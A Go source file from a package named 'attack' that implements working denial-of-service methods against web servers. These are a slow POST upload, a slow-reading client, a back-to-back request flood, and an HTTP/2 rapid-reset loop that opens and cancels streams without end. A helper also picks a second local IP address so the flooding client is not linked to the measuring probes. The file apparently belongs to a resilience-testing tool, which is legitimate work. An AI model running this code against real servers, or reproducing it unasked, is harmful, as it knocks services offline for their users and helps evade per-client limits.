package attack

import (
	"bufio"
	"bytes"
	"context"
	"io"
	"net"
	"net/http"
	"net/netip"

	"golang.org/x/net/http2"
	"golang.org/x/net/http2/hpack"
)

// slowBytes is the size of the bodies of Uploads and Readers, of which hardly a byte moves.
const slowBytes = 64 << 20

// uploads begins to send a body, and goes on by a byte for each tick.
func (a *Attack) uploads(ctx context.Context) error {
	return a.connected(ctx, func(c net.Conn) error {
		a.met.Add(1)
		if _, err := io.WriteString(c, a.request("POST", "/take", slowBytes)); err != nil {
			return err
		}
		for a.wait(ctx); ctx.Err() == nil; a.wait(ctx) {
			if _, err := io.WriteString(c, "a"); err != nil {
				return err
			}
		}
		return ctx.Err()
	})
}

// readers asks for a large body, and takes a byte of it for each tick.
func (a *Attack) readers(ctx context.Context) error {
	return a.connected(ctx, func(c net.Conn) error {
		if _, err := io.WriteString(c, a.request("GET", "/bytes?n=67108864", 0)); err != nil {
			return err
		}
		for one := make([]byte, 1); ctx.Err() == nil; a.wait(ctx) {
			if _, err := c.Read(one); err != nil {
				return err
			}
			a.met.Add(1)
		}
		return ctx.Err()
	})
}

// greedy sends one request after the other on a connection, without a pause.
func (a *Attack) greedy(ctx context.Context) error {
	return a.connected(ctx, func(c net.Conn) error {
		r := bufio.NewReader(c)
		for {
			if _, err := io.WriteString(c, "GET / HTTP/1.1\r\nHost: "+a.config.Target.String()+"\r\n\r\n"); err != nil {
				return err
			}
			response, err := http.ReadResponse(r, nil)
			if err != nil {
				return err
			}
			if _, err := io.Copy(io.Discard, response.Body); err != nil {
				return err
			}
			a.met.Add(1)
		}
	})
}

// secondAddress returns another address of this machine in the network from which it reaches
// target, or nil if it has none. From there, the greedy client is not taken for the same client as the probes.
func secondAddress(target netip.AddrPort) net.Addr {
	route, err := net.DialUDP("udp", nil, net.UDPAddrFromAddrPort(target)) // sends nothing
	if err != nil {
		return nil
	}
	defer route.Close()
	usual := route.LocalAddr().(*net.UDPAddr).IP
	all, _ := net.InterfaceAddrs()
	for _, a := range all {
		if network, ok := a.(*net.IPNet); ok && network.Contains(usual) && !network.IP.Equal(usual) {
			return &net.TCPAddr{IP: network.IP}
		}
	}
	return nil
}

// resets asks by HTTP/2, and takes each request back at once.
func (a *Attack) resets(ctx context.Context) error {
	return a.connected(ctx, func(c net.Conn) error {
		var head bytes.Buffer
		encoder := hpack.NewEncoder(&head)
		for _, f := range []hpack.HeaderField{
			{Name: ":method", Value: "GET"},
			{Name: ":scheme", Value: "http"},
			{Name: ":path", Value: "/"},
			{Name: ":authority", Value: a.config.Target.String(), Sensitive: true}, // so that each request can have the same bytes
		} {
			if err := encoder.WriteField(f); err != nil {
				return err
			}
		}
		if _, err := io.WriteString(c, http2.ClientPreface); err != nil {
			return err
		}
		w := bufio.NewWriterSize(c, 4<<10)
		frames := http2.NewFramer(w, nil)
		if err := frames.WriteSettings(); err != nil {
			return err
		}
		a.met.Add(1)
		go func() { _, _ = io.Copy(io.Discard, c) }() // ends with the connection
		for id := uint32(1); id < 1<<31; id += 2 {
			if err := frames.WriteHeaders(http2.HeadersFrameParam{StreamID: id, BlockFragment: head.Bytes(), EndStream: true, EndHeaders: true}); err != nil {
				return err
			}
			if err := frames.WriteRSTStream(id, http2.ErrCodeCancel); err != nil {
				return err
			}
		}
		return nil
	})
}
